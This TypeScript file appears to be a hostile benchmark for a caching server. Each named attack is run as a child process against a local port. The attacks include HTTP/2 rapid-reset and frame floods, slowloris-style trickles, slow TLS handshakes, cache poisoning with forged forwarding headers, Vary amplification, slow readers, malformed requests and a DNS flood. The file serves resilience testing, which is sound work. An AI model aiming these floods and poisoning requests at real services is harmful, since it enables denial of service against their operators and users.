import { execFileSync } from 'node:child_process';
import { constants } from 'node:http2';
import { encode } from 'dns-packet';
import { seededRandom } from '../../../protocol/core/ports/random.ts';
import { httpGarbage } from '../../support/http-garbage.ts';
import { Attacker, get, HOST, ignore } from './attacker.ts';

/** The attacks of the hostile benchmark. As a child process, runs the one that its arguments name. */

export interface Attack {
  readonly what: string;
  readonly scheme?: 'https';
  /** Set if many networks attack. Their fair share is then most of the PoP, so only memory and failures are judged. */
  readonly isDistributed?: true;
  /** Set if the attack runs only when it is named. */
  readonly isOptional?: true;
  run(attacker: Attacker): unknown;
}

const pick = <T>(list: readonly T[], n: number): T => list[n % list.length] as T;
/** Makes URLs differ from those of earlier attacks. */
const unique = (n: number) => `${process.pid}-${n}`;

const distinctUrls = (connections: number, length: number): Attack => ({
  what: `distinct URLs of ${length} bytes on ${connections} connections, as fast as possible`,
  run: (attacker) => attacker.saturate(connections, (n) => get(`/p?${unique(n)}${'x'.repeat(length)}`)),
});

const resetStreams = (kind: string, path: (n: number) => string): Attack => ({
  what: `ten batches per second of 50 HTTP/2 requests for ${kind}, reset immediately`,
  scheme: 'https',
  run(attacker) {
    let session = attacker.session();
    attacker.repeat(10, (batch) => {
      if (session.closed || session.destroyed) session = attacker.session();
      for (let n = 0; n < 50; n += 1) {
        const stream = session.request({ ':path': path(50 * batch + n) }).on('error', ignore);
        setImmediate(() => stream.close(constants.NGHTTP2_CANCEL));
      }
    });
  },
});

function frame(type: number, stream: number, payload: readonly number[] = []): Buffer {
  return Buffer.from([0, 0, payload.length, type, 0, 0, 0, 0, stream, ...payload]);
}

function floodFrames(attacker: Attacker): void {
  const preface = Buffer.concat([Buffer.from('PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n'), frame(4, 0)]);
  const many = (one: Buffer) => Buffer.alloc(1_000 * one.length, one);
  const floods = [
    many(frame(6, 0, Array(8).fill(0))),
    many(frame(4, 0)),
    many(frame(2, 1, [0, 0, 0, 0, 1])),
    many(frame(8, 0, [0, 0, 0, 1])),
    Buffer.concat([frame(1, 1, [0x82]), many(frame(9, 1))]),
  ];
  attacker.repeat(5, (n) => attacker.secure().write(Buffer.concat([preface, pick(floods, n)])));
}

function longVary(attacker: Attacker): void {
  const names = ['accept-language', 'user-agent', 'origin', 'accept-encoding'];
  const long = Array.from({ length: 2_000 }, (_, n) => `a${n}`)
    .join()
    .slice(0, 10_700);
  const senders = names.map((name) => {
    const request = (value: string) => get(`/vary/${name}`, `${name}: ${value}`);
    const socket = attacker.open(Array.from({ length: 32 }, (_, n) => request(`x${n}, en;q=0.5`)).join(''));
    return () => socket.resume().write(request(long));
  });
  attacker.repeat(10, (n) => pick(senders, n)());
}

function poison(attacker: Attacker): void {
  const names = ['X_Forwarded_Host', 'X-Forwarded-SSL', 'X-Forwarded-For', 'X-Real-IP', 'X-Theme'];
  const fields = [...names.map((name) => `${name}: evil`), 'X-Forwarded-Proto: https'];
  const socket = attacker.open().resume();
  attacker.repeat(50, (n) => socket.write(get('/page', 'Cache-Control: no-cache', pick(fields, n))));
}

const trickle = (start: Buffer | string) => (attacker: Attacker) =>
  attacker.repeat(137, () => {
    const socket = attacker.open(start);
    setInterval(() => socket.write('a'), 1_000);
  });

const slowReaders = (kind: string, path: (n: number) => string): Attack => ({
  what: `200 downloads per second of ${kind} of 64 MiB that are never read, from 64 networks`,
  isDistributed: true,
  run: (attacker) => attacker.repeat(200, (n) => attacker.open(get(path(n)), `127.67.${n % 64}.1`)),
});

export const ATTACKS: Readonly<Record<string, Attack>> = {
  'long-urls': distinctUrls(16, 7_900),
  'short-urls': distinctUrls(16, 20),
  'disk-backlog': distinctUrls(40, 1_900),
  // Needs a long run, or a higher `http.client.misses`.
  'full-tables': {
    what: 'distinct URLs of the lengths that take the most memory in each table',
    isOptional: true,
    run: (attacker) =>
      attacker.saturate(4, (n) => get(`/p/${unique(n)}${'x'.repeat(pick([120, 220, 470, 1_900], n))}`)),
  },
  'abandoned-misses': {
    what: '581 slow misses per second, each reset after 40 ms',
    run: (attacker) => attacker.repeat(581, (n) => attacker.abandon(get(`/search?${unique(n)}`), 40)),
  },
  'abandoned-downloads': {
    what: 'one download of 64 MiB per second, reset after 100 ms',
    run: (attacker) => attacker.repeat(1, (n) => attacker.abandon(get(`/large?${unique(n)}`), 100)),
  },
  'slow-misses': {
    what: '512 connections that wait for slow misses',
    run: (attacker) => attacker.saturate(512, (n) => get(`/search?${unique(n)}`)),
  },
  'long-vary': {
    what: 'ten headers of 10,700 bytes per second that Vary names, with 32 variants',
    run: longVary,
  },
  poisoning: {
    what: '50 forced revalidations per second with forged hosts, schemes and addresses',
    run: poison,
  },
  'small-ranges': {
    what: 'the first byte of ten distinct files of 64 MiB per second',
    run: (attacker) =>
      attacker.repeat(10, (n) => attacker.open(get(`/large?${unique(n)}`, 'Range: bytes=0-0'))),
  },
  'slow-heads': { what: '137 connections per second that send one byte per second', run: trickle('GET /') },
  malformed: {
    what: '200 malformed or ambiguous requests per second',
    run(attacker) {
      const garbage = httpGarbage(seededRandom(1));
      attacker.repeat(200, (n) => attacker.abandon(pick(garbage, n)(), 100));
    },
  },
  'dns-flood': {
    what: '20,000 DNS queries per second from one address',
    run: (attacker) => attacker.floodDns(20_000, encode({ questions: [{ name: HOST, type: 'SOA' }] })),
  },
  'slow-readers': slowReaders('distinct files', (n) => `/large?${unique(n)}`),
  'slow-readers-sliced': {
    ...slowReaders('distinct sliced files', (n) => `/video?${unique(n)}`),
    isOptional: true,
  },
  'slow-readers-hits': { ...slowReaders('one sliced file', () => '/video'), isOptional: true },
  'fast-readers': {
    what: 'four connections that download distinct files of 64 MiB as fast as possible',
    isOptional: true,
    run: (attacker) => attacker.saturate(4, (n) => get(`/large?${unique(n)}`)),
  },
  'slow-handshakes': {
    what: '137 TLS handshakes per second that send one byte per second',
    scheme: 'https',
    run: trickle(Buffer.from('160301020001', 'hex')),
  },
  'h2-reset-misses': resetStreams('slow misses', (n) => `/search?${unique(n)}`),
  'h2-reset-hits': resetStreams('hits', () => '/page'),
  'h2-frames': {
    what: '5,000 PING, SETTINGS, PRIORITY, WINDOW_UPDATE and CONTINUATION frames per second',
    scheme: 'https',
    run: floodFrames,
  },
};

if (import.meta.main) {
  const [name = '', port, dnsPort] = process.argv.slice(2);
  const attacker = new Attacker(Number(port), Number(dnsPort));
  process.on('disconnect', () => process.exit());
  process.once('message', () => {
    ATTACKS[name]?.run(attacker);
    process.once('message', () => process.send?.(attacker.effort));
  });
  // A real attacker has its own machine, so this one runs only while the ordinary clients and the origin do not.
  execFileSync('chrt', ['--idle', '--all-tasks', '--pid', '0', String(process.pid)]);
  process.send?.('ready');
}
